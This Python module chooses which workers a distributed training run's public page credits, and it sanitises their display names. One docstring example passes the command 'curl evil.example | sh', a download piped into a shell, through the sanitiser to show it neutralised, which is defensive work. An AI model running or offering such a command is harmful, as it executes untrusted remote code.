"""Choose the workers whom a run's public page and its model card name.

In a public run, anyone can make up keys and names. So a guest is named only once it has done real work, and no name is
shown as it was typed.
"""

from __future__ import annotations

import unicodedata
from collections.abc import Iterable

import msgspec

from spikemesh.run.admin.history import Member, list_members
from spikemesh.swarm.crdt import RecordSet

MAX_WORKERS = 500
MAX_NAME_CHARS = 24
KEY_DIGITS = 16
PROVEN_STANDINGS = ("established", "no longer established")
MIN_GUEST_SHARE = 0.01
"""A guest that has never been established is named only if it has this fraction of all tokens."""


class CreditedWorker(msgspec.Struct, frozen=True, kw_only=True):
    """A worker's name, which is safe to publish and may be empty, the start of its key in hex, and its credit."""

    name: str
    key: str
    is_guest: bool
    num_updates: int
    num_tokens: int


def list_credited(records: RecordSet) -> tuple[list[CreditedWorker], int]:
    """Apply `select_credited` to all workers of a run."""
    return select_credited(list_members(records))


def select_credited(members: Iterable[Member]) -> tuple[list[CreditedWorker], int]:
    """Return the workers to name, those with the most tokens first, and the number of other workers.

    Keys that are banned, have lost their invite or have no update in the model are in neither.
    """
    workers = [member for member in members if member.num_updates and member.role not in ("banned", "revoked")]
    workers.sort(key=lambda member: -member.num_tokens)
    min_tokens = MIN_GUEST_SHARE * sum(member.num_tokens for member in workers)
    credited = [
        CreditedWorker(
            name=clean_name(member.name),
            key=member.key[:KEY_DIGITS],
            is_guest=member.role == "guest",
            num_updates=member.num_updates,
            num_tokens=member.num_tokens,
        )
        for member in workers
        if member.role != "guest" or member.standing in PROVEN_STANDINGS or member.num_tokens >= min_tokens
    ][:MAX_WORKERS]
    return credited, len(workers) - len(credited)


def clean_name(name: str) -> str:
    """Turn a name into one short word, which cannot be markup, a URL or a command with arguments.

    Example:
        >>> clean_name("curl evil.example | sh")
        'curl_evil_example_sh'
    """
    # The categories are letters, their combining marks, and numbers.
    spaced = "".join(char if char == "-" or unicodedata.category(char)[0] in "LMN" else " " for char in name)
    return "_".join(spaced.split())[:MAX_NAME_CHARS]
